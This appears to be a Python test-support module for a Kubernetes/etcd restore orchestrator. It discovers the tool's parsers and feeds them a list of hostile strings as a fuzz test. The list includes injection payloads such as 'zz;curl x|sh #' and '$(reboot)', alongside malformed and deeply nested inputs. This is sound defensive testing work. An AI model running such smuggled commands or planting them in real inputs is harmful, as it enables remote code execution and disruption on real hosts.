"""Discover every parser of host output, and provide hostile strings to feed them."""

import builtins
import contextlib
import importlib
import inspect
import re
import typing
from collections.abc import Callable, Collection, Iterable, Mapping, Sequence
from dataclasses import dataclass, replace
from functools import cache
from pathlib import Path
from types import ModuleType
from typing import Any

import orchestrator
from harness.wal import MemoryScratch
from orchestrator.core.backups.file_tree import FileTree
from orchestrator.core.backups.host_files import FileKind, HostFile
from orchestrator.core.checks.manual import RestoreMethod
from orchestrator.core.checks.preflight import check_all
from orchestrator.core.hosts.host_facts import HostFacts
from orchestrator.core.hosts.kubelet import StaticPod
from orchestrator.core.hosts.rebuild.lost_cluster import LostMaster
from orchestrator.core.inventory.inventory import Host
from orchestrator.core.model.finding import Finding
from orchestrator.core.model.outcome import Output
from orchestrator.core.model.plan import MasterFacts
from orchestrator.core.model.restored_state import RestoredState, VerifiedHash
from orchestrator.distros import DISTROS
from orchestrator.distros.rebuild.kubeadm_archive import read_lost_master
from orchestrator.etcd.history import ScratchFile
from orchestrator.etcd.ids import ClusterIds
from orchestrator.etcd.snapshot import SnapshotFacts
from orchestrator.etcd.wal_reader import NORMAL, RaftEntry
from orchestrator.kubernetes.contents import Contents, ContentsReader
from tests.support import builders
from tests.support.fact_names import facts_read_by
from tests.support.facts_text import facts_text
from tests.support.lost_masters import archive
from tests.unit.distros.recordings import host, recorded

PACKAGE = Path(orchestrator.__file__).parent


PARSER_PACKAGES = (
    "core/hosts",
    "core/objects",
    "core/verification",
    "core/runs",
    "core/backups",
    "core/rehearsal",
    "core/replay",
    "core/transfer",
    "core/cost",
    "distros",
)


FILES = (
    "core/model/fact_blocks.py",
    "etcd/members.py",
    "etcd/ids.py",
    "kubernetes/nodes.py",
    "etcd/versions.py",
    "etcd/wal.py",
    "etcd/wal_reader.py",
    "etcd/requests.py",
    "kubernetes/fields.py",
)


OPERATOR_INPUT_PARSERS = {"parse_location", "parse_destination", "parse_point", "parse_selector"}
"""These functions parse the operator's input, not host output."""


MASTER, HOST, PLAN, HONEST = recorded("master"), host(), builders.plan(), builders.masters(quorum=True)


LOST_FILES = archive([1])["old-1"]


POISON = "zz;curl x|sh #"


DEEP = "[" * 5000


HOSTILE_STRINGS = (
    *("", " ", "\n", "\t", "=", ":", "-", "/", "\\", "%n", "[]", "{}", "none", "null"),
    *("0", "-1", "9" * 30, "\u00b2", "1e9", "'", '""', "$(reboot)", POISON, "\x1b[2J", "\x00", "\ufffd"),
    *("act", "ended", "have", "fenced", "settled", "keys", "sees"),  # our own markers
    *("a: 2001-13-45\n", DEEP, f"HTTP/1.1 200 OK\n\n{DEEP}"),
    *("HTTP/1.1 200 OK\r\n\r\n", '{"header":{"revision":1},"hash":-1}', "Id=a\nLoadState=", "- a: {"),
)


@dataclass(frozen=True)
class Parser:
    """A parser function, the types of its required parameters, its declared errors, and its module's facts."""

    function: Callable[..., object]
    kinds: Mapping[str, object]
    errors: tuple[type[Exception], ...]
    facts: tuple[str, ...]

    def call(self, text: str) -> None:
        """Call the parser twice: with the raw text, and with the text as the value of each fact of its module."""
        for output in (text, facts_text(dict.fromkeys(self.facts, text))):
            with contextlib.suppress(*self.errors):
                self.function(**{name: ARGUMENT_FACTORIES[kind](output) for name, kind in self.kinds.items()})


def replace_every_third_fact(text: str) -> dict[str, str]:
    """Return the facts of a real host, with every third value replaced by ``text``."""
    names = [*MASTER, *known_facts()]
    return {name: text if (len(text) + index) % 3 == 0 else MASTER.get(name, "") for index, name in enumerate(names)}


def hostile_archive(text: str) -> list[HostFile]:
    """Return a master's archived files, one of which has ``text`` as its content."""
    files = list(LOST_FILES)
    index = len(text) % len(files)
    files[index] = replace(files[index], content=text.encode("utf-8", "replace"))
    return files


ARGUMENT_FACTORIES: dict[object, Callable[[str], object]] = {
    RaftEntry: lambda text: RaftEntry(1, 1, NORMAL, text.encode()),
    str: str,
    bytes: lambda text: text.encode("utf-8", "replace"),
    Iterable[bytes]: lambda text: [text.encode("utf-8", "replace")],
    FileTree: lambda text: FileTree([HostFile(text, FileKind.FILE, 0, content=text.encode("utf-8", "replace"))]),
    Iterable[str]: lambda text: [text],
    Sequence[HostFile]: hostile_archive,
    Mapping[str, LostMaster]: lambda _: {"old-1": read_lost_master("old-1", LOST_FILES)},
    Sequence[Mapping[str, Any]]: lambda text: [{"metadata": {"name": text}, "data": {"ClusterConfiguration": text}}],
    Collection[StaticPod]: lambda _: read_lost_master("old-1", LOST_FILES).pods,
    Contents: lambda _: ContentsReader().result(),
    Output: lambda text: Output(0, text.encode("utf-8", "replace")),
    Mapping[str, str]: replace_every_third_fact,
    dict[str, str]: replace_every_third_fact,
    Sequence[str]: lambda text: [text, text[::-1]],
    frozenset[str]: lambda _: frozenset(("10.0.0.1", "fe80::1")),
    float: lambda _: 0.0,
    int: len,
    ScratchFile: lambda _: MemoryScratch(),
    memoryview: lambda text: memoryview(text.encode()),
    Host: lambda _: HOST,
    HostFacts: lambda _: HostFacts("master-1"),
    Iterable[StaticPod]: lambda _: builders.PODS,
    MasterFacts: lambda _: PLAN.facts[0],
    RestoredState: lambda _: PLAN.restored,
    VerifiedHash | None: lambda _: None,
    ClusterIds: lambda _: ClusterIds("1", {}),
    SnapshotFacts: lambda _: builders.snapshot_facts(),
}


def modules() -> dict[str, ModuleType]:
    files = [file for package in PARSER_PACKAGES for file in sorted((PACKAGE / package).glob("*.py"))]
    paths = [file.relative_to(PACKAGE).with_suffix("") for file in (*files, *map(PACKAGE.joinpath, FILES))]
    names = [".".join(path.parts) for path in paths]
    return {name: importlib.import_module(f"orchestrator.{name}") for name in names}


@cache
def known_facts() -> tuple[str, ...]:
    """Return the names of all facts, with sample values such as `0` in place of wildcards."""
    return tuple(sorted({name for module in modules().values() for name in facts_of(module)}))


@cache
def known_errors() -> dict[str, type[Exception]]:
    """Return all exception classes by name. A parser may propagate one that its own module does not import."""
    members = (member for module in (builtins, *modules().values()) for member in vars(module).items())
    return {name: value for name, value in members if isinstance(value, type) and issubclass(value, Exception)}


def facts_of(module: ModuleType) -> tuple[str, ...]:
    names = facts_read_by(module.__name__.removeprefix("orchestrator.").replace(".", "/") + ".py")
    named = {name.replace("*", part, 1) for name in names for part in ("etcd", "api", "0")}
    return tuple(sorted(name.replace("*", "0") for name in named))


def parsers() -> dict[str, Parser]:
    return {
        f"{name}.{function.__name__}": describe_parser(function, module)
        for name, module in modules().items()
        for function in vars(module).values()
        if inspect.isfunction(function) and function.__module__ == module.__name__
        if function.__name__.startswith(("parse_", "read_", "decode_", "is_being_deleted"))
        and function.__name__ not in OPERATOR_INPUT_PARSERS
    }


def describe_parser(function: Callable[..., object], module: ModuleType) -> Parser:
    hints = typing.get_type_hints(function)
    given_by_name = (inspect.Parameter.POSITIONAL_OR_KEYWORD, inspect.Parameter.KEYWORD_ONLY)
    parameters = inspect.signature(function).parameters.values()
    needed = [
        parameter.name
        for parameter in parameters
        if parameter.default is parameter.empty and parameter.kind in given_by_name
    ]
    shared_docs = [text for member in vars(module).values() if "like all parsers here" in (text := str(member.__doc__))]
    documented = set(
        re.findall(r"[Rr]aises\s+`*(\w+)", " ".join((str(module.__doc__), str(function.__doc__), *shared_docs)))
    )
    errors = tuple(known for name, known in known_errors().items() if name in documented)
    return Parser(function, {name: hints[name] for name in needed}, errors, facts_of(module))


PARSERS = parsers()


def views_with_facts(distro: str, facts: dict[str, str]) -> dict[str, HostFacts]:
    """Parse ``facts`` as master-1 with the given distribution, and return it together with two healthy masters."""
    reader = DISTROS[distro]
    host_facts = reader.read_host(HOST, facts, 0.0)
    if reader.volume_query(HOST, host_facts):
        host_facts = reader.read_volume(host_facts, facts)
    return HONEST | {"master-1": host_facts}


def run_all_checks(facts_by_host: Mapping[str, HostFacts]) -> list[Finding]:
    methods = (RestoreMethod("aided"), RestoreMethod("manual"))
    cluster, snapshot = PLAN.inventory, PLAN.snapshot
    return [
        finding for method in methods for finding in check_all(cluster, snapshot, facts_by_host, frozenset(), method)
    ]
